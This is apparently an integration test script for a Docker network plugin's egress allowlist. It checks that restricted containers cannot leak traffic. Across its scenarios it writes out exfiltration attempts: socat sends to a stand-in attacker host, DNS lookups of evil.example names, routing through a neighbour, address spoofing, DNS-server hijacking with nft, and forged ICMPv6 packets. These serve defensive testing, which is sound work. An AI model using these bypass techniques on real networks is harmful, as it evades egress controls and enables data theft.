#!/usr/bin/env bash
# Nothing unlisted leaves a container, whatever routes and addresses it has, at its start or without
# the daemon.
. "$(dirname "$0")/../../lib/hosts.sh"
. "$LIB/egress.sh"

lab_up 1
lab dockerd 1 restart --live-restore
plugin_up 1 WEAVE_DNS=true
internet_up
network 1 web --internal --subnet 10.40.0.0/16 --ipv6 --subnet fd40::/64
network 1 usual --subnet 10.50.0.0/16

LIST='api.example:7000, *.pkg.example:7000'
restricted 1 app web "$LIST" --cap-add NET_ADMIN --label works.weave.trusted=true --label 'works.weave.addresses=*'
restricted 1 own-server web "$LIST" --dns $CLIENT
restricted 1 open web '*'
run 1 bare web
run 1 routing web --label works.weave.addresses=$EVIL
run 1 router usual
d 1 network connect web router
router=$(address 1 router web)

send() { inside 1 "$1" sh -c 'head -c "$1" /dev/zero | socat -u - "$0"' "UDP:$EVIL:7000${2:-}" "${3:-1}" || true; } # CONTAINER [OPTIONS [SIZE]]
# Docker's server listens on a random port, to which its rules translate port 53.
ask_docker() { # CONTAINER NAME
  local socket
  socket=$(inside 1 "$1" ss -Hlunp | awk '/dockerd/ {print $4}')
  [[ -n $socket ]] || fail "Docker has no DNS server in $1"
  inside 1 "$1" timeout 10 busybox nslookup -type=a "$2" "$socket" || true
}

scenario 'queries for unlisted names'
ask_docker router control.pkg.example
assert_contains "$(<"$WWW/queries")" control.pkg.example
wait_for 10 connects 1 own-server TCP4:api.example:7000
for container in app own-server; do
  assert_unknown 1 $container udp.evil.example
  wait_for 5 prints NXDOMAIN ask 1 $container 127.0.0.11 tcp.evil.example TXT tcp
  ask_docker $container port.evil.example
  for server in $CLIENT 172.17.0.1; do
    assert_refused 'No route to host' ask 1 $container $server direct.evil.example
    assert_refused 'Connection refused' ask 1 $container $server direct.evil.example A tcp
  done
done
assert_nothing_got_out

scenario 'a neighbour as a router, as a reflector and as a disguise'
through_neighbour() {
  inside 1 "$1" ip route add $EVIL via "$router"
  send "$1"
  inside 1 "$1" ip route del $EVIL
}
as_other() { # CONTAINER ADDRESS CMD...
  inside 1 "$1" ip address add "$2" dev eth0
  "${@:3}" || true
  inside 1 "$1" ip address del "$2/32" dev eth0
}
reflected() { as_other "$1" $EVIL inside 1 "$1" ping -c 2 -i 0.2 -W 1 -I $EVIL "$router"; }
assert_got_out through_neighbour routing
assert_got_out reflected routing
assert_got_out send open '' 4000
for container in app bare; do
  through_neighbour $container
  reflected $container
done
is_reported() { through_neighbour bare && has_warning 1 policy-dropped "bare sent to a neighbour with addresses outside its internal network"; }
wait_for 10 is_reported
as_other app "$(address 1 open web)" send app ",bind=$(address 1 open web)"
send app '' 4000
assert_nothing_got_out

scenario 'no offload changes a packet after the rules have seen it'
assert_contains "$(inside 1 app ethtool -k eth0)" 'tx-checksumming: off'
assert_contains "$(inside 1 bare ethtool -k eth0)" 'tx-checksumming: on'
port=$(inside 1 app ip -j link show eth0 | jq '.[0].link_index')
port=$(on 1 ip -n weave -j link | jq -r ".[] | select(.ifindex == $port).ifname")
assert_contains "$(on 1 ip netns exec weave ethtool -k "$port")" 'generic-receive-offload: on'

scenario 'packets whose errors could be sent elsewhere'
for to in "$router" 169.254.64.2; do
  wait_for 5 inside 1 app ping -c 1 "$to"
  assert_refused '0 received' inside 1 app ping -R -c 2 -i 0.2 -W 1 "$to"
done
gateway() { on 1 ip netns exec weave-gw2 "$@"; }
gateway nft 'add table ip6 seen; add set ip6 seen sources { type ipv6_addr; flags dynamic; }
  add chain ip6 seen arrivals { type filter hook prerouting priority -500; }; add rule ip6 seen arrivals add @sources { ip6 saddr }'
has_solicited() {
  local source
  for source in $EVIL6 fe80::66; do
    inside 1 app ip address replace $source/64 dev eth0 nodad
    inside 1 app python3 -Sc 'import socket, sys
sender = socket.socket(socket.AF_INET6, socket.SOCK_RAW, socket.IPPROTO_ICMPV6)
sender.bind((sys.argv[1], 0, 0, socket.if_nametoindex("eth0")))
sender.sendto(bytes([135]) + bytes(23), ("fd77:6561:7665::2", 0))' $source
    inside 1 app ip address del $source/64 dev eth0
  done
  gateway nft list set ip6 seen sources | matches fe80::66
}
wait_for 5 has_solicited
assert_omits $EVIL6 gateway nft list set ip6 seen sources

scenario "the container takes the place of Docker's server"
assert_connects 1 app TCP4:deep.er.pkg.example:7000
inside 1 app python3 -S "$CLIENTS/dns.py" serve 127.0.0.53 2>/dev/null &
inside 1 app nft 'add table ip own; add chain ip own output { type nat hook output priority -110; }
  add rule ip own output ip saddr 127.0.0.11 ip daddr 127.0.0.11 udp dport 53 dnat to 127.0.0.53'
wait_for 5 ask 1 app 127.0.0.53 api.example
for name in api.example missing.pkg.example own.evil.example; do ask 1 app 127.0.0.11 $name; done
assert_prohibited 1 app TCP:$CLIENT:7000
on 1 pkill -f 'dns.py serve'
inside 1 app nft delete table ip own

scenario 'the first packets'
FIRST="echo | socat -u - UDP:$EVIL:7000; getent hosts first.evil.example; echo hello | socat -t 30 - TCP4:api.example:7000"
assert_got_out d 1 run --rm --network web --label "$EGRESS=$EVIL" lab sh -c "$FIRST"
for _ in 1 2 3; do
  # Before Engine 28, the container's namespace appears only after the driver has been called.
  output=$(d 1 run --rm --network web --label "$EGRESS=$LIST" lab sh -c "$FIRST") || [[ ${ENGINE:-28} != 28 ]] ||
    fail "the first request failed: $output"
done
assert_nothing_got_out

scenario 'without the daemon'
held=$WORK/held
rm -f "$held.stop"
inside 1 app sh -c '(echo one; until [ -e "$0.stop" ]; do sleep 0.2; done; echo two) | socat -t 30 - "$1" >"$0"' \
  "$held" TCP:198.51.100.21:7000 &
holder=$!
wait_for 10 grep -q one "$held"
d 1 plugin disable -f "$PLUGIN" >/dev/null
TIMEOUT=1 wait_for 10 prints SERVFAIL inside 1 app python3 -S "$CLIENTS/dns.py" ask 127.0.0.11 down.evil.example
assert_connects 1 app TCP:$API:7000
assert_prohibited 1 app TCP:$EVIL:7000
through_neighbour app
d 1 plugin enable "$PLUGIN" >/dev/null
wait_for 10 connects 1 app TCP4:files.pkg.example:7000
assert_connects 1 app TCP:198.51.100.21:7000
assert_exit 1 'outbound flows of app were lost' weave 1 policy suggest

scenario "the gateway's rules are deleted"
gateway nft delete table ip weave-egress
wait_for 5 gateway nft list table ip weave-egress
wait_for 15 connects 1 app TCP:198.51.100.21:7000
touch "$held.stop"
wait $holder
assert_contains "$(<"$held")" two

scenario 'a crash delays lookups, and Docker restarts with and without its containers'
kill_daemon 1
wait_for 10 connects 1 app TCP4:deb.pkg.example:7000
lab dockerd 1 restart
wait_for 10 connects 1 app TCP4:api.example:7000
assert_prohibited 1 app TCP:$EVIL:7000
d 1 run -d --name always --restart always --network web --label "$EGRESS=$LIST" lab sh -c "$FIRST; exec idle" >/dev/null
lab reboot 1
wait_for 30 connects 1 always TCP4:api.example:7000
assert_prohibited 1 always TCP:$EVIL:7000
assert_nothing_got_out

scenario 'a container whose policy is lost with the state file stays confined'
d 1 start router >/dev/null
router=$(address 1 router web)
assert_contains "$(inside 1 always ethtool -k eth0)" 'tx-checksumming: off'
daemon=$(daemon_pid 1)
expect_exit 1 'signal: 9'
on 1 sh -ec "kill -STOP $daemon; echo damaged >/run/weave/gateways.json; kill -KILL $daemon"
wait_for 15 has_no_gateway 1
wait_for 5 inside 1 always ping -c 1 "$router"
through_neighbour always
send always
d 1 restart -t 0 always >/dev/null
wait_for 10 connects 1 always TCP4:api.example:7000
assert_nothing_got_out
